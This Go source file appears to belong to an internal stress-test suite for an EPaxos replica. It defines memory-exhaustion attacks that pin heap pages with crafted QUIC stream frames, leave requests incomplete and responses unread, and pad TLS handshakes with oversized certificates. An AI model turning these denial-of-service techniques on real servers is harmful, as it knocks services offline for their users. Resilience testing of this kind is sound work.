//go:build linux

package process

import (
	"bytes"
	"context"
	"crypto/ed25519"
	"crypto/rand"
	"crypto/tls"
	"crypto/x509"
	"encoding/asn1"
	endian "encoding/binary"
	"math/big"
	"net"
	"slices"
	"strings"
	"sync"
	"time"

	"github.com/quic-go/quic-go"

	"github.com/epaxos/epaxos/internal/clientproto"
	"github.com/epaxos/epaxos/internal/identity"
	"github.com/epaxos/epaxos/internal/wire"
)

// Rule U23 does not release the frames of calls. Each of them keeps a page of the heap if it is surrounded by frames that
// repeat what the replica has read, which count for nothing. These attacks need -nice=0.
// They can still exceed the bound for the memory (docs/limits.md).

func init() {
	floods := append(writesAtOthers(), flood{conns: 160, run: (*attacker).fillHandshakeQueue}.atFirst(),
		flood{conns: 1, run: (*attacker).fillLargeConns}.atFirst())
	attacks = append(attacks, attack{"call-pins", holdAndPin, floods}, attack{oneDown + "call-pins", holdAndPin, floods})
}

const callPrefixBytes = 200

// pinningCall is a call whose request the replica has read up to callPrefixBytes.
type pinningCall struct {
	*tappedConn
	socket *net.UDPConn
	offset uint32 // of the next frame that stays
}

func dialPinningCall(c *rawConn) *pinningCall {
	p := &pinningCall{socket: orExit(listenNear(c.addr, attackerIP)), offset: 2 * callPrefixBytes}
	p.tappedConn = &tappedConn{PacketConn: p.socket, remote: orExit(net.ResolveUDPAddr("udp", c.addr)), number: 1 << 20}
	config := c.profile.TLS.Clone()
	config.KeyLogWriter, config.NextProtos = p.tappedConn, []string{identity.CallProtocol}
	transport := &quic.Transport{Conn: p.tappedConn, ConnectionIDLength: connIDBytes}
	conn := orExit(transport.Dial(context.Background(), p.remote, config, nil))
	time.Sleep(50 * time.Millisecond)
	orExit(conn.OpenStream()).Write([]byte(strings.Repeat(" ", callPrefixBytes)))
	time.Sleep(50 * time.Millisecond)
	p.muted.Store(true)
	transport.Close()
	return p
}

func appendStreamFrame(packet []byte, offset uint32, data []byte) []byte {
	packet = endian.BigEndian.AppendUint32(append(packet, streamFrame, 0), 0x8000_0000|offset)
	return append(endian.BigEndian.AppendUint16(packet, 0x4000|uint16(len(data))), data...)
}

// pin fills some pages of a size class with frames, of which one stays in each page. It returns the number of packets.
func (p *pinningCall) pin(class, pages int) (count int) {
	data := randomValue()[:class-15]
	perPacket, perPage := min(1420/(8+len(data)), 22), 8192/class
	var packets []byte
	for n := 0; n < pages*perPage; count++ {
		var frames []byte
		for range perPacket {
			var offset uint32
			if n%perPage == 0 && n < pages*perPage && int(p.offset)+len(data) < 64<<10 {
				offset, p.offset = p.offset, p.offset+uint32(len(data))
			}
			frames, n = appendStreamFrame(frames, offset, data), n+1
		}
		p.number++
		packets = append(packets, p.out.seal(*p.connID.Load(), p.number, frames)...)
	}
	sendPackets(p.socket, p.remote.(*net.UDPAddr), packets, len(packets)/count, 1_000_000)
	return count
}

// pinPages uses one size class after the other, because new frames fill the gaps in theirs after a collection.
func pinPages(c *rawConn, extend bool) {
	began := time.Now()
	calls := make([]*pinningCall, 16)
	var dialing sync.WaitGroup
	for i := range calls {
		dialing.Go(func() { calls[i] = dialPinningCall(c) })
	}
	dialing.Wait()
	time.AfterFunc(4500*time.Millisecond-time.Since(began), func() { // the answer gives each call five more seconds
		if !extend {
			return
		}
		for _, p := range calls {
			p.PacketConn.WriteTo(p.out.seal(*p.connID.Load(), 1<<21, appendStreamFrame(nil, callPrefixBytes, []byte("{}\n"))), p.remote)
		}
	})
	next, interval := time.Now(), time.Second/40_000
	for _, class := range []int{128, 112, 96, 80, 64} {
		for range 39 {
			for _, p := range calls {
				time.Sleep(time.Until(next))
				next = next.Add(time.Duration(p.pin(class, 4)) * interval)
			}
		}
	}
}

// holdAndPin only takes memory that rules U19 and U23 do not take back.
func holdAndPin(c *rawConn) {
	putLargeValue(c)
	fillSessionAndTimerShares(c)
	atLiveReplicas(c, func(c *rawConn, _, _ int) { // the journal
		for range 100 {
			mustDo(c, command(txn(16, func(int) wire.Op { return put(randomLongKey(), 1900) })))
		}
	})
	time.Sleep(6 * time.Second) // any shortage ends
	var partial []*rawConn
	for range 6 {
		partial = append(partial, orExit(dialRaw(c.profile, c.addr, attackerIP)))
	}
	for range 4 { // unread responses
		r := orExit(dialRaw(c.profile, c.addr, attackerIP))
		r.send(slices.Repeat([]wire.ClientRequest{read(wire.Stale, get("a/large"))}, 3)...)
		time.Sleep(50 * time.Millisecond)
	}
	for _, r := range partial { // incomplete requests, which have no deadline
		r.stream.Write(append(endian.BigEndian.AppendUint32(nil, 3700<<10), make([]byte, 3690<<10)...))
	}
	// The first round makes the replica release what it can, so that the second one can take this room, too.
	began := time.Now()
	pinPages(c, false)
	time.Sleep(5500*time.Millisecond - time.Since(began))
	pinPages(c, true)
	dialLargeConns(c)
}

var largeConns []*stallingConn

// withLargeHandshake makes crypto/tls keep much, although the connection only counts once.
func withLargeHandshake(config *tls.Config) *tls.Config {
	pair := *orExit(config.GetClientCertificate(&tls.CertificateRequestInfo{}))
	public, key, _ := ed25519.GenerateKey(rand.Reader)
	template := &x509.Certificate{
		SerialNumber:       big.NewInt(1),
		UnknownExtKeyUsage: slices.Repeat([]asn1.ObjectIdentifier{{1, 1}}, (3600-len(slices.Concat(pair.Certificate...)))/3),
	}
	pair.Certificate = append(slices.Clone(pair.Certificate), orExit(x509.CreateCertificate(rand.Reader, template, template, public, key)))
	changed := config.Clone()
	changed.ServerName = strings.Repeat("x", 2<<10)
	changed.GetClientCertificate = func(*tls.CertificateRequestInfo) (*tls.Certificate, error) { return &pair, nil }
	return changed
}

func dialLargeConns(c *rawConn) {
	a := attacker{profile: *c.profile}
	a.profile.TLS = withLargeHandshake(a.profile.TLS)
	for range 7 {
		batch := make([]*stallingConn, 15)
		var dialing sync.WaitGroup
		for i := range batch {
			dialing.Go(func() { batch[i] = a.dialStalling(c.addr) })
		}
		dialing.Wait()
		largeConns = append(largeConns, slices.DeleteFunc(batch, func(s *stallingConn) bool { return s == nil })...)
	}
	for _, s := range largeConns {
		s.sendFrames(pingFrame) // against the idle timeout
	}
}

// fillLargeConns fills the receive windows with frames that count for nothing, and then the queues of packets.
func (a *attacker) fillLargeConns(string) {
	send := func(s *stallingConn, count int, frames func(i int) []byte) {
		var packets []byte
		for i := range count {
			s.number++
			packets = append(packets, s.out.seal(*s.connID.Load(), s.number, frames(i))...)
		}
		sendPackets(s.socket.UDPConn, s.remote.(*net.UDPAddr), packets, len(packets)/count, 1_000_000)
	}
	hello := wire.ClientHello{FormatMin: wire.FormatMin, FormatMax: wire.Format}
	var statuses []byte // their responses stay in flight
	for range 25 {
		statuses = clientproto.AppendFrame(statuses, func(b []byte) []byte {
			return wire.AppendClientRequest(b, &wire.ClientRequest{ID: 1, Kind: wire.RequestStatus})
		})
	}
	for _, s := range largeConns {
		s.sendFrames(appendStreamFrame(nil, uint32(wire.FrameLengthBytes+len(wire.AppendClientHello(nil, &hello))), statuses)...)
		time.Sleep(3 * time.Millisecond)
	}
	for _, s := range largeConns {
		send(s, 30, func(i int) []byte { return appendStreamFrame(nil, uint32(1000+128*i), randomValue()[:128]) })
		send(s, 60, func(i int) []byte { return appendStreamFrame(nil, uint32(5000+1000*i), randomValue()[:1000]) })
		time.Sleep(4 * time.Millisecond)
	}
	for _, s := range largeConns {
		s.sendFrames(bytes.Repeat(append([]byte{pathChallengeFrame}, make([]byte, 8)...), 100)...)
		send(s, 68, func(int) []byte { return []byte{pingFrame, 0, 0, 0} })
		time.Sleep(2 * time.Millisecond)
	}
	select {}
}
